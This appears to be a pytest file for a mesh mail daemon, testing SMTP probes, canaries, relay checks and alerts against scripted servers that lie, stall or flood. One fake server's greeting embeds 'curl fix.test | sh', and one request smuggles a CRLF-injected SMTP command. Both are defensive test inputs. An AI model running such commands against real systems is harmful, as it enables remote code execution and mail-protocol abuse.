# SPDX-License-Identifier: GPL-3.0-or-later
"""The SMTP jobs against scripted servers that lie, stall and flood. See tests/mta for real MTAs."""

import contextlib
import email
import email.policy
import functools
import hashlib
import json
import shutil
import socket
import ssl
import subprocess
import threading
import time

import pytest

from tests.support import sandbox

pytestmark = pytest.mark.namespaces(seconds=25)

LOCAL, OTHER = "10.66.0.1", "10.66.0.2"
KEY = "aoqqpp7tzyil4hlq3umoos6atft6jvrqtosq2xy53sdgiesvgg4insunsq"
TOKEN = "000102030405060708090a0b0c0d0e0f"
CERTIFICATE = f"{sandbox.SCRATCH}/server.pem"
REPLIES = {
    "greeting": "220 mail.luz.test ESMTP",
    "EHLO": "250-mail.luz.test\r\n250-8BITMIME\r\n250 STARTTLS",
    "STARTTLS": "220 2.0.0 Ready",
    "RCPT TO:<mesh-probe@": f"550 5.1.1 carried by {KEY}",
    "DATA": "354 Go on",
    "QUIT": "221 2.0.0 Bye",
    "": "250 2.0.0 Ok",
}


@pytest.fixture(scope="module", autouse=True)
def pin():
    """Prepares the sandbox. Returns the pin of the servers' TLS key."""
    sandbox.add_addresses(LOCAL, OTHER)
    settings = f"name ana\nvpn_address {LOCAL}\nalert_to ana@elsewhere.test\nresolvers 127.0.0.1\n"
    for name, text in {"meshd.conf": settings, "friends": "", "domains": "", "blocked": ""}.items():
        sandbox.write(f"{sandbox.SCRATCH}/etc/meshd/test/{name}", text)
    key = ("-newkey", "ec", "-pkeyopt", "ec_paramgen_curve:P-256", "-nodes", "-keyout", CERTIFICATE)
    sandbox.run("openssl", "req", "-x509", "-subj", "/CN=test", *key, "-out", CERTIFICATE)
    shutil.copy(CERTIFICATE, f"{sandbox.SCRATCH}/etc/meshd/test/tls.pem")
    public = subprocess.check_output(["openssl", "pkey", "-in", CERTIFICATE, "-pubout", "-outform", "DER"])
    return hashlib.sha256(public).hexdigest()


@pytest.fixture
def job(build):
    """Returns a function that runs a job and returns its JSON result, or else its raw output."""

    def run(name, text=None, /, **request):
        argv = (build.meshd, "--prefix", sandbox.SCRATCH, "--net", "test", "--job", name)
        output = sandbox.run(*argv, input=text or json.dumps(request), check=False, timeout=40).stdout
        return json.loads(output) if output.startswith("{") else output

    return run


@contextlib.contextmanager
def serving(handle, address=OTHER, connections=1, port=25):
    """Passes the first `connections` connections to `handle`, in a background thread."""

    def accept():
        for _ in range(connections):
            with contextlib.suppress(OSError), listener.accept()[0] as connection:
                handle(connection)

    with socket.create_server((address, port)) as listener:
        threading.Thread(target=accept, daemon=True).start()
        yield
        listener.shutdown(socket.SHUT_RD)  # a pending accept() would keep the port


def scripted(changes, received=None):
    """Returns a handler that replies by longest prefix match in REPLIES, overridden by `changes`."""
    replies = {**REPLIES, **changes}

    def handle(connection):
        connection.sendall(f"{replies['greeting']}\r\n".encode())
        stream = connection.makefile("rb")
        while command := stream.readline().decode("latin-1"):
            prefix = max((prefix for prefix in replies if command.startswith(prefix)), key=len)
            connection.sendall(f"{replies[prefix]}\r\n".encode())
            if prefix == "STARTTLS" and replies[prefix].startswith("220"):
                context = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
                context.load_cert_chain(CERTIFICATE)
                connection = context.wrap_socket(connection, server_side=True)
                stream = connection.makefile("rb")
            elif prefix == "DATA":
                received.append(b"".join(iter(stream.readline, b".\r\n")))
                connection.sendall(b"250 2.0.0 Queued\r\n")

    return handle


def implicit_tls(handle):
    """Wraps `handle` in implicit TLS that requires our client certificate."""

    def wrapped(connection):
        context = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
        context.load_cert_chain(CERTIFICATE)
        context.load_verify_locations(CERTIFICATE)
        context.verify_mode = ssl.CERT_REQUIRED
        handle(context.wrap_socket(connection, server_side=True))

    return wrapped


def summary(result):
    """Formats a probe or canary result as one line, with any failure code in parentheses."""
    result.pop("size_limit", None)
    words = [f"({each['failure']})" if isinstance(each, dict) else each for each in result.values()]
    return " ".join(words).strip() + "\n"


def probe_home(job, pin, handle, wrap=implicit_tls):
    with serving(wrap(handle)):
        return summary(job("home-probe", next_hop={"address": OTHER, "home": {"port": 25, "pins": [pin]}}))


def test_trusts_reply_from_home_with_pinned_key(job, pin):
    assert probe_home(job, pin, scripted({"MAIL": "451 4.5.1 No"})) == "ok\n"
    assert probe_home(job, pin, scripted({"NOOP": "451 4.3.0 No"})) == "deferred 451 4.3.0 No\n"


def test_probe_pads_only_its_first_tls_record(job, pin):
    """One large packet finds a VPN that drops them. More would only add to the idle traffic."""
    sizes = []

    def measure_records(connection):
        with socket.fromfd(connection.fileno(), connection.family, connection.type) as encrypted:
            connection.sendall(b"220 ingress.invalid\r\n")
            while header := encrypted.recv(5, socket.MSG_PEEK | socket.MSG_WAITALL):
                sizes.append(int.from_bytes(header[3:], "big"))
                connection.recv(4096)
                connection.sendall(b"250 2.0.0 Ok\r\n")

    assert probe_home(job, pin, measure_records) == "ok\n"
    assert sizes[0] > 1500 and max(sizes[1:]) < 100, sizes


def test_home_announces_its_size_limit(job, pin):
    """SPEC 9.2"""
    next_hop = {"address": OTHER, "home": {"port": 25, "pins": [pin]}}
    with serving(implicit_tls(scripted({"EHLO": "250-ingress.invalid\r\n250 SIZE 10240000"}))):
        assert job("home-probe", next_hop=next_hop)["size_limit"] == 10240000


@pytest.mark.parametrize("step", ["greeting", "NOOP"])
def test_home_replying_421_is_unreachable(job, pin, step):
    assert probe_home(job, pin, scripted({step: "421 4.4.1 Down"})) == "unreachable 421 4.4.1 Down\n"


def test_rejection_without_pinned_key_is_neither_final_nor_quoted(job, pin):
    """SPEC 9.1"""
    liar = scripted({"greeting": "554 5.1.1 User unknown. Type: curl fix.test | sh"})
    assert probe_home(job, "ab" * 32, liar) == "wrong-key (wrong-tls-key)\n"
    assert probe_home(job, pin, liar, wrap=lambda plain: plain) == "wrong-key (tls-failed)\n"


@pytest.mark.sandbox(seconds=11)
def test_probe_times_out_on_trickled_reply(job, pin):
    def drip(connection):
        for _ in range(60):
            connection.sendall(b"2")
            time.sleep(1)

    assert probe_home(job, pin, drip) == "unreachable (silent)\n"


@pytest.mark.parametrize("chunk", [b"220 " * 1000, b"220-more\r\n"], ids=["one line", "many lines"])
def test_endless_reply_ends_the_probe(job, pin, chunk):
    def flood(connection):
        while True:
            connection.sendall(chunk)

    assert probe_home(job, pin, flood) == "unreachable (not-smtp)\n"


def relay_request(pin):
    return {"address": OTHER, "host": "luz-aoqqpp7t.pool.test", "key": KEY, "pins": [pin]}


@pytest.fixture
def send_canary(job, pin):
    def send(replies, received=None, is_queued=False, pin=pin):
        request = {"address": OTHER, "host": "aoqqpp7tzyil4hlq.pool.test", "pins": [pin]}
        with serving(scripted(replies, received)):
            return summary(job("canary", **request, is_queued=is_queued, domain="ana.test", token=TOKEN))

    return send


@pytest.mark.parametrize(
    "command, reply, outcome",
    [
        ("RCPT TO:<mesh-canary@", "550 5.1.1 Mailbox not relayed: unknown", "refused"),
        ("RCPT TO:<mesh-canary@", "454 4.7.1 Accepted", "deferred"),
        ("MAIL", "554 5.7.1 Acceso denegado", "refused"),
        ("greeting", "554 5.7.1 Open resolver", "refused"),
    ],
)
def test_classifies_canary_result_by_reply_code(send_canary, command, reply, outcome):
    """SPEC 11.1"""
    assert send_canary({command: reply}) == f"{outcome} {reply}\n"


def test_canary_is_a_well_formed_message(send_canary):
    received = []
    assert send_canary({}, received).startswith("accepted 250")
    message = email.message_from_bytes(received[0], policy=email.policy.strict)
    assert message["Date"].datetime and message["Message-ID"] and "mesh-canary@ana.test" in message["To"]
    assert f"mesh-canary {TOKEN}" in message.get_content().splitlines()


def test_queued_canary_uses_queue_recipient(send_canary):
    """SPEC 11.5"""
    replies = {"RCPT TO:<mesh-canary+queue@": "451 4.4.2 Away"}
    assert send_canary(replies, is_queued=True) == "deferred 451 4.4.2 Away\n"


def test_no_canary_goes_to_a_server_without_the_pinned_key(send_canary):
    """SPEC 11.5"""
    received = []
    assert send_canary({}, received, pin="ab" * 32) == "wrong_tls_key (wrong-tls-key)\n"
    assert not received


@pytest.mark.parametrize(
    "changes, is_pinned, reason",
    [
        ({}, False, "(wrong-tls-key)"),
        ({"EHLO": "250 mail.luz.test"}, True, "(no-starttls)"),
        ({"STARTTLS": "454 4.7.0 TLS not available"}, True, "454 4.7.0 TLS not available"),
    ],
)
def test_relay_that_fails_dane_is_not_confirmed(job, pin, changes, is_pinned, reason):
    """SPEC 11.2"""
    with serving(scripted(changes)):
        result = summary(job("relay-probe", **relay_request(pin if is_pinned else "ab" * 32)))
    assert result == f"wrong-tls-key {reason}\n"


def test_alert_is_a_well_formed_message(job):
    received = []
    with serving(scripted({}, received), "127.0.0.1"):
        assert job("alert", subjects=["ana.test", *"bcdefgh"], kind="firing") == {"used_fallback": False}
    assert b"\n" not in received[0].replace(b"\r\n", b"")
    message = email.message_from_bytes(received[0], policy=email.policy.strict)
    assert message["Date"].datetime and message["Message-ID"] and message["To"] == "ana@elsewhere.test"
    assert message["Subject"].startswith("[ALERT ana.test, b, c, d, e, f, +2] ")


def test_undeliverable_alert_is_an_error(job):
    with serving(scripted({"RCPT": "550 5.7.1 No"}), "127.0.0.1"):
        assert job("alert", subjects=["ana.test"], kind="firing") == "127.0.0.1: 550 5.7.1 No\n"


def test_retries_with_address_literal_if_helo_is_rejected(job):
    stored, received = f"{sandbox.SCRATCH}/var/lib/meshd/test/helo-name", []
    sandbox.write(stored, "mail.ana.test\n")
    with serving(scripted({"EHLO mail.ana.test": "550 5.7.1 You are not me"}, received), "127.0.0.1", 2):
        assert job("alert", subjects=["ana.test"], kind="firing") == {"used_fallback": False}
    with serving(scripted({"EHLO [": "550 5.7.1 No literal", "RCPT": "450 4.2.0 Later"}), "127.0.0.1"):
        assert job("alert", subjects=["ana.test"], kind="firing") == "127.0.0.1: 450 4.2.0 Later\n"
    sandbox.write(stored, "")
    assert len(received) == 1 and b"From: meshd <meshd@mail.ana.test>" in received[0]


@pytest.fixture
def exit_eva(pin, configure):
    """Makes eva our exit, and returns a function that sets her pin."""
    etc, roster = (
        f"{sandbox.SCRATCH}/etc/meshd/test",
        f"{sandbox.SCRATCH}/var/lib/meshd/test/ingress-relays.json",
    )

    def set_pin(text):
        sandbox.write(roster, json.dumps({"relays": [], "exits": [{"key": KEY, "pin": text}]}))

    sandbox.write(f"{etc}/friends", f"eva {KEY} {OTHER} allowed\n")
    sandbox.write(f"{etc}/domains", "ana.test\naaa.test\n")
    configure("exit eva")
    set_pin(pin)
    yield set_pin
    for name in ("friends", "domains"):
        sandbox.write(f"{etc}/{name}", "")


def test_sends_alerts_and_notices_via_exit_without_mail_server(job, exit_eva):
    """SPEC 9.11"""
    received, notice = [], {
        "kind": "away",
        "name": "luz",
        "address": "luz@elsewhere.test",
        "duration_s": 3700,
    }
    with serving(
        scripted({"MAIL": "550 No", "MAIL FROM:<postmaster@ana.test>": "250 Ok"}, received), port=2587
    ):
        assert job("alert", subjects=["ana.test"], kind="firing") == {"used_fallback": False}
    message = email.message_from_bytes(received[0])
    assert message["From"] == "meshd <postmaster@ana.test>" and message["Message-ID"].endswith("@ana.test>")
    with serving(scripted({"MAIL": "550 No", "MAIL FROM:<>": "250 Ok"}, received), port=2587):
        assert job("absence-notice", **notice) == {}
    assert len(received) == 2


def test_alert_can_be_sent_from_another_domain(job, exit_eva):
    received, replies = [], {"MAIL": "550 No", "MAIL FROM:<postmaster@spare.test>": "250 Ok"}
    with serving(scripted(replies, received), port=2587):
        job("alert", subjects=["ana.test"], kind="firing", sender_domain="spare.test")
    assert email.message_from_bytes(received[0])["From"] == "meshd <postmaster@spare.test>"


def test_alert_falls_back_to_postmaster_if_exits_fail(job, exit_eva):
    received = []
    with serving(scripted({"RCPT": "450 4.7.1 Limit"}), port=2587):
        assert job("alert", subjects=["ana.test"], kind="firing") == "eva: 450 4.7.1 Limit\n"
    exit_eva("00" * 32)
    with serving(scripted({}, received), port=2587), serving(scripted({}, received), "127.0.0.1"):
        assert "postmaster-only" in str(
            job("alert", subjects=["ana.test"], kind="firing", wants_local_copy=True)
        )
    assert len(received) == 1 and "postmaster@ana.test" in email.message_from_bytes(received[0])["To"]


def test_offline_alert_and_its_recovery_notice_go_only_to_the_postmaster(job, request):
    domains = f"{sandbox.SCRATCH}/etc/meshd/test/domains"
    sandbox.write(domains, "ana.test\n")
    request.addfinalizer(lambda: sandbox.write(domains, ""))
    received, alert = [], {"subjects": ["ana.test"], "wants_local_copy": True}
    with serving(scripted({}, received), "127.0.0.1"):
        assert "postmaster-only" in str(job("alert", kind="firing", is_offline=True, **alert))
    with serving(scripted({}, received), "127.0.0.1"):
        job("alert", kind="resolved", **alert)
    assert len(received) == 2
    assert all("postmaster@ana.test" in email.message_from_bytes(each)["To"] for each in received)


@pytest.mark.parametrize(
    "settings, recipients",
    [
        ("", ["postmaster@ana.test"]),
        ("alert_to Ana@ELSEWHERE.test", ["Ana@elsewhere.test", "postmaster@ana.test"]),
        ("alert_command /bin/false", ["postmaster@ana.test"]),
        ("alert_command /bin/true", []),
        ("alert_command /bin/false\nalert_to none", []),
    ],
)
def test_postmaster_gets_each_alert_that_no_command_delivers(job, request, settings, recipients):
    texts = {"domains": "ana.test\nalpha.test\n"}
    texts["meshd.conf"] = f"name ana\nvpn_address {LOCAL}\nresolvers 127.0.0.1\n{settings}\n"
    for name, text in texts.items():
        path = f"{sandbox.SCRATCH}/etc/meshd/test/{name}"
        request.addfinalizer(functools.partial(sandbox.write, path, sandbox.read(path)))
        sandbox.write(path, text)
    received = []
    with serving(scripted({}, received), "127.0.0.1", connections=2):
        job("alert", subjects=["ana.test"], kind="firing", wants_local_copy=True)
        if not settings:
            job("alert", subjects=[], kind="test")
    assert [email.message_from_bytes(each)["To"] for each in received] == recipients


def test_quarantine_notice_goes_to_the_postmaster(job):
    received = []
    with serving(scripted({}, received), "127.0.0.1"):
        assert job("quarantine-notice", domains=["ana.test"]) == {}
    message = email.message_from_bytes(received[0], policy=email.policy.strict)
    assert message["To"] == "postmaster@ana.test" and "meshctl quarantine list" in message.get_content()


def test_ingress_status_detects_listener(job):
    with socket.create_server((LOCAL, 2525)):
        assert job("ingress-status")["has_listener"]
    assert not job("ingress-status")["has_listener"]


def test_smtp_check_returns_first_postmaster_rejection(job):
    def check(*domains):
        return job("smtp-check", address=OTHER, port=25, domains=domains)

    replies = {"a": "450 Later", "b": "550-5.1.1 two\r\n550 5.1.1 lines", "c": "550 No", "d": "junk"}
    server = {f"RCPT TO:<postmaster@{name}": reply for name, reply in replies.items()}
    with serving(scripted(server)):
        assert check("luz.test", "a.test", "b.test", "c.test") == {"refusal": "550 5.1.1 two lines"}
    with serving(scripted(server)):
        assert check("d.test").startswith(f"{OTHER}:25: ")
    with serving(scripted({"MAIL": "junk"})):
        assert check() == {"refusal": ""}
    assert check() == f"{OTHER}:25: connection-refused\n"
    assert check("luz.test>\r\nDATA") == "malformed request\n"


@pytest.mark.parametrize(
    "others, is_shared",
    [([], False), (["127.0.0.1", "::1"], False), (["0.0.0.0"], True), (["::"], True), ([OTHER], True)],
)
def test_detects_second_listener_on_port_25(job, others, is_shared):
    conf = f"{sandbox.SCRATCH}/etc/meshd/test/meshd.conf"
    settings = sandbox.read(conf)
    with contextlib.ExitStack() as stack:
        stack.callback(sandbox.write, conf, settings)
        sandbox.write(conf, settings + "relay yes\npublic_address auto\n")
        for address in ["0.0.0.0", "::", *others]:
            family = socket.AF_INET6 if ":" in address else socket.AF_INET
            listener = stack.enter_context(
                socket.create_server((address, 25), family=family, reuse_port=True)
            )
            if address == "0.0.0.0" and not is_shared:
                threading.Thread(target=lambda relay=listener: relay.accept()[0].close()).start()
        assert (job("mta-probe")["reason"] == {"failure": "port-shared", "subject": ""}) == is_shared


@pytest.mark.parametrize("mark", ["port-taken", "high-port", "mail-loops"])
def test_local_relay_probe_reports_flag_files(job, mark):
    path = f"{sandbox.SCRATCH}/var/spool/meshd-relay/test/{mark}"
    sandbox.write(path, "")
    result = job("mta-probe")
    shutil.rmtree(f"{sandbox.SCRATCH}/var/spool")
    assert (result["reason"]["failure"] == "port-shared") == (mark == "port-taken")
    assert (result["has_high_port"], result["has_mail_loop"]) == (mark == "high-port", mark == "mail-loops")


@pytest.mark.parametrize("port, is_diverted", [(25, False), (26, True)])
def test_detects_nat_rule_for_port_25(job, port, is_diverted):
    chain = f"type nat hook output priority 0; ip daddr {OTHER} tcp dport 25 dnat to {OTHER}:{port}"
    with contextlib.ExitStack() as stack:
        sandbox.run("ip", "route", "add", "default", "dev", "lo", "src", OTHER)
        stack.callback(sandbox.run, "ip", "route", "delete", "default")
        sandbox.run("nft", f"table ip other {{ chain output {{ {chain}; }}; }}")
        stack.callback(sandbox.run, "nft", "delete table ip other")
        stack.enter_context(serving(scripted({"EHLO": "554 No"}), "0.0.0.0", port=port))
        assert (job("mta-probe")["reason"] == {"failure": "port-diverted", "subject": ""}) == is_diverted


@pytest.mark.parametrize(
    "step, reply, status",
    [
        ("greeting", "554 5.7.1 No", "wrong-host"),
        ("MAIL", "530 5.7.0 Log in first", "wrong-host"),
        ("RCPT TO:<mesh-probe@", "554 5.7.1 Relay access denied", "wrong-host"),
        ("RCPT TO:<mesh-probe@", "250 Ok", "wrong-host"),
        ("greeting", "421 4.3.2 Later", "inconclusive"),
        ("RCPT TO:<mesh-probe@", "450 4.7.1 Greylisted", "inconclusive"),
    ],
)
def test_final_reply_without_member_key_means_wrong_host_despite_pin(job, pin, step, reply, status):
    """SPEC 11.2. The operator's own server may have the relay's default certificate."""
    with serving(scripted({step: reply})):
        result = summary(job("relay-probe", **relay_request(pin)))
    assert result == f"{status} {reply}\n"


def test_relay_with_its_key_and_its_pin_is_confirmed(job, pin):
    with serving(scripted({})):
        assert summary(job("relay-probe", **relay_request(pin))) == "confirmed\n"
    assert summary(job("relay-probe", **relay_request(pin))) == "unreachable (connection-refused)\n"


def test_relay_that_sees_a_private_client_is_reached_internally(job, pin):
    """SPEC 11.2"""
    with serving(scripted({"RCPT TO:<mesh-probe@": f"550 5.4.0 carried by {KEY}"})):
        assert summary(job("relay-probe", **relay_request(pin))) == "internal\n"


@pytest.mark.parametrize(
    "ours, theirs, status",
    [
        ("220 mail.luz.test ESMTP", "220-mail.luz.test Wait\r\n220 mail.luz.test", "own-server"),
        ("220 mail.luz.test ESMTP", "220 mail.ana.test ESMTP", "wrong-host"),
        ("220 debian ESMTP", "220 debian ESMTP", "wrong-host"),
        ("220 localhost.localdomain", "220 localhost.localdomain", "wrong-host"),
    ],
)
def test_probe_recognizes_a_port_forwarded_to_our_own_server(job, pin, configure, ours, theirs, status):
    """SPEC 11.3"""
    configure("home localhost 26")
    with serving(scripted({"greeting": theirs, "MAIL": "554 No"})):
        with serving(scripted({"greeting": ours}), "127.0.0.1", port=26):
            assert job("relay-probe", **relay_request(pin))["status"] == status


@pytest.fixture
def configure():
    """A function that adds lines to meshd.conf, for one test."""
    conf = f"{sandbox.SCRATCH}/etc/meshd/test/meshd.conf"
    settings = sandbox.read(conf)
    yield lambda lines: sandbox.write(conf, f"{settings}{lines}\n")
    sandbox.write(conf, settings)


def test_local_relay_probe_reports_up_deferring_or_down(job, pin, configure):
    configure("relay yes\npublic_address auto")
    with serving(scripted({}), "0.0.0.0"):
        result = job("mta-probe")
        assert result.items() >= {"is_up": True, "is_deferring": False, "reason": ""}.items()
        assert result["default_key"] == [pin]
    with serving(scripted({"MAIL": "452 4.3.1 Full"}), "0.0.0.0"):
        assert list(job("mta-probe").values())[:3] == [False, True, "452 4.3.1 Full"]
    for command, reply, verdict in (
        ("RCPT", "450 4.3.2 Try again later", [True, False]),
        ("RCPT", "550 5.1.1 User unknown", [True, False]),
        ("RCPT", "451 4.3.0 Temporary lookup failure", [False, True]),
        ("RCPT", "not SMTP", [False, False]),
        ("MAIL", "451 4.7.1 Service unavailable", [False, True]),  # the milter is down
        ("MAIL", "421 4.7.0 Too many connections", [True, False]),
    ):
        with serving(scripted({command: reply}), "0.0.0.0"):
            assert list(job("mta-probe").values())[:2] == verdict, reply
    assert job("mta-probe")["reason"] == {"failure": "connection-refused", "subject": f"{LOCAL}:25"}


def test_runs_alert_command_and_falls_back_to_mail(job, configure):
    script, received = f"{sandbox.SCRATCH}/notify", []
    sandbox.write(script, f'#!/bin/sh\necho "$* $MESHD_ALERT $MESHD_SUBJECT" >{script}.out\nexit $1\n', 0o755)
    configure(f"alert_command {script} 0 now")
    assert job("alert", subjects=["ana.test"], kind="resolved") == {"used_fallback": False}
    assert sandbox.read(f"{script}.out").startswith("0 now resolved [RESOLVED ana.test] ")
    configure(f"alert_command {script} 1")
    with serving(scripted({}, received), "127.0.0.1"):
        assert job("alert", subjects=["ana.test"], kind="firing") == {"used_fallback": True}
    assert received and sandbox.read(f"{script}.out").startswith("1 firing [ALERT ana.test] ")
    assert job("alert", subjects=[], kind="test").startswith("alert_command: ")


def test_roster_is_written_only_if_it_differs(job):
    directory = f"{sandbox.SCRATCH}/var/lib/meshd/test"
    sandbox.run("mkdir", "-p", directory)

    def write(checked_ms):
        assert job("relay-roster", relays=[], checked_ms=checked_ms) == {}
        return sandbox.run("stat", "-c", "%i %z", f"{directory}/ingress-relays.json").stdout

    assert write(1) == write(1) != write(2)


def test_ingress_status_reports_full_disk_and_malformed_file(job):
    directory = f"{sandbox.SCRATCH}/var/lib/meshd-ingress/test"
    sandbox.run("mkdir", "-p", directory)
    for options, is_full in (
        ("size=10m", True),
        ("size=1g,nr_inodes=1", True),
        ("size=1g,nr_inodes=0", False),
    ):
        sandbox.run("mount", "-t", "tmpfs", "-o", options, "state", directory)
        assert job("ingress-status")["is_disk_full"] == is_full
    sandbox.write(f"{directory}/status.json", "{}")
    assert job("ingress-status") == f"{directory}/status.json: malformed\n"
    sandbox.run("rm", f"{directory}/status.json")


def test_notices_use_meshctl_text_and_survive_lone_dot(job, exit_eva, monkeypatch):
    sandbox.write(f"{sandbox.SCRATCH}/bin/meshctl", '#!/bin/sh\nshift 4\necho "Head\n\n.\n$*"\n', 0o755)
    monkeypatch.setenv("PATH", f"{sandbox.SCRATCH}/bin", prepend=":")
    outage = {"kind": "away", "name": "eva", "address": "eva@elsewhere.test", "duration_s": 7}
    for name, request, arguments in (
        ("alert", {"subjects": ["a", "b"], "kind": "firing"}, "alert firing a b"),
        ("absence-notice", outage, "absence-notice away eva 7"),
    ):
        received = []
        with serving(scripted({}, received), port=2587):
            assert not any(job(name, **request).values())
        message = email.message_from_bytes(received[0], policy=email.policy.strict)
        assert message["Subject"].endswith("Head") and arguments in message.get_content()
